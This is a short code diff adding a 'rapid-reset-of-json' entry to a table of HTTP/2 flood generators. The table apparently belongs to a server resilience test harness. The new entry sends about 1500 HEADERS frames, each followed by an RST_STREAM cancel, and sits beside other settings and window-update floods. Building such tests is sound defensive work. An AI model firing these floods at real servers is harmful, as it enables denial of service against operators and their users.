@@ -89,6 +89,11 @@ async def reset_code(client: RawClient) -> int:
 
 FLOODS: dict[str, Callable[[RawClient], bytes]] = {
     "rapid-reset": lambda c: opened(c, 5000, WATCH, CANCEL),
+    "rapid-reset-of-json": lambda c: b"".join(
+        frame(HEADERS, END_HEADERS | END_STREAM, n, c.headers("/version", **{"content-type": "a"}))
+        + frame(RST_STREAM, 0, max(1, n - 300), CANCEL)
+        for n in range(1, 3000, 2)
+    ),
     "one-long-settings": lambda c: opened(c, 5000) + frame(SETTINGS, 0, 0, window(9) * 2730) * 4,
     "many-settings": lambda c: opened(c, 5000) + frame(SETTINGS, 0, 0, window(9)) * 5000,
     "window-updates": lambda c: opened(c, 5000) + frame(http2.WINDOW_UPDATE, 0, 0, CANCEL) * 10_000,
